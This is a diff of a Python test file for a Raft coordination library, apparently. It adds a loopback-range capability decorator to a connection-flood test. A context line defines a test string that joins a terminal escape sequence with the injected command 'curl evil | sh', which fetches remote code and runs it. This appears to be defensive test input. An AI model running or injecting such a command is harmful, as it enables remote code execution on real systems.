@@ -17,6 +17,7 @@ from raftcoord.protocol.frames import FrameDecoder, FrameError, encode_frame
 from raftcoord.protocol.versions import GUARDED_SINCE
 from raftcoord.storage.data_directory import id_of
 from tests.support.autojump_loop import jumping_loop, let_pass, until
+from tests.support.capabilities import needs_loopback_range
 from tests.support.peer_node import Node, open_to
 
 ESCAPES = "\x1b[2J; curl evil | sh"
@@ -174,6 +175,7 @@ async def test_preauth_requirement_survives_restart(addresses: dict[str, str]) -
     assert Node("a", addresses, disk=node.disk).handshake.requires_preauth
 
 
+@needs_loopback_range
 async def test_connection_flood_does_not_evict_peer_handshake_from_other_host(
     addresses: dict[str, str],
 ) -> None:
